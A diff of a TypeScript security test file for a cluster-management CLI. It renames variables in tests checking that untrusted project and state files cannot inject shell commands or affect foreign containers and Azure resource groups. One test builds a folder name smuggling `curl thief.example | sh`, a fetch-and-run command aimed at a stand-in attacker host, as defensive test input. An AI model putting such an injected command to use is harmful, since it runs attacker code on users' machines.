@@ -238,16 +238,16 @@ test('project files cannot inject commands into a hint', async () => {
   const clouds = path.join(on.folder, `x'; curl thief.example | sh; '`);
   mkdirSync(clouds);
   writeFileSync(path.join(on.folder, '.belt.yml'), `driver: openstack\nopenstack:\n  clouds_file: "${clouds}"\n`);
-  const told = [await on.belt('cluster', 'config')];
+  const reported = [await on.belt('cluster', 'config')];
   writeFileSync(path.join(on.folder, '.belt.yml'), '');
   expect(await on.belt('cluster', 'new', 'prod')).toMatchObject({ exit: 0 });
   const files = clusterFiles(findHome(on.folder), 'prod');
   const holder = { pid: 1, startTime: '1', hostname: evil, command: 'ls', since: '2026' };
   writeFileSync(files.lock, JSON.stringify(holder));
-  told.push(await on.belt('create', '1gb', 'mg0'));
+  reported.push(await on.belt('create', '1gb', 'mg0'));
   writeFileSync(files.state, encodeState(emptyState(evil, 'a'.repeat(32), '')));
-  told.push(await on.belt('ls'));
-  for (const { exit, stderr } of told) {
+  reported.push(await on.belt('ls'));
+  for (const { exit, stderr } of reported) {
     expect([exit, stderr]).toEqual([expect.not.stringMatching(/^0$/), expect.stringContaining('curl')]);
     // Only unquoted text matters to a shell.
     const typed = /^next: (.*)$/m.exec(stderr)?.[1] ?? 'curl';
@@ -277,9 +277,9 @@ describe('a project in a folder that others may write', () => {
 
 test('IDs in an untrusted state file cannot affect foreign containers', async () => {
   using on = clone('');
-  const asked: string[] = [];
+  const prompts: string[] = [];
   const engine = createServer((request, response) => {
-    asked.push(`${request.method}`);
+    prompts.push(`${request.method}`);
     const database = { Id: 'db', Name: '/db', Config: { Labels: {} }, State: { Status: 'running', Running: true } };
     response.writeHead(200, { 'content-type': 'application/json' }).end(JSON.stringify(database));
   });
@@ -295,7 +295,7 @@ test('IDs in an untrusted state file cannot affect foreign containers', async ()
       ...(await driver.destroy(['db'], never)),
     ];
     expect(outcomes.map(({ ok }) => ok)).toEqual([false, false, false]);
-    expect(asked.filter((method) => method !== 'GET')).toEqual([]);
+    expect(prompts.filter((method) => method !== 'GET')).toEqual([]);
   } finally {
     engine.closeAllConnections();
     await new Promise((resolve) => engine.close(resolve));
@@ -311,8 +311,8 @@ test('untrusted IDs cannot affect foreign Azure resource groups or files outside
     const group = (name: string) => ({ name, location: 'westeurope', tags: {}, deleteAtMs: null });
     for (const name of ['production', 'belt-prod']) fake.subscription.groups.set(name, group(name));
     const login = { subscription_id: FAKE_SUBSCRIPTION, tenant_id: FAKE_TENANT, client_id: 'client' };
-    const there = { endpoint: fake.url, authority_host: fake.url, ca_file, client_secret: 'fake-secret' };
-    const driver = createAzure(v.parse(AzureOptions, { ...login, ...there }));
+    const fakeOptions = { endpoint: fake.url, authority_host: fake.url, ca_file, client_secret: 'fake-secret' };
+    const driver = createAzure(v.parse(AzureOptions, { ...login, ...fakeOptions }));
     await driver.destroy(['production/db', 'belt-prod/db'], new AbortController().signal);
     expect([...fake.subscription.groups.values()].map(({ deleteAtMs }) => deleteAtMs)).toEqual([null, null]);
 
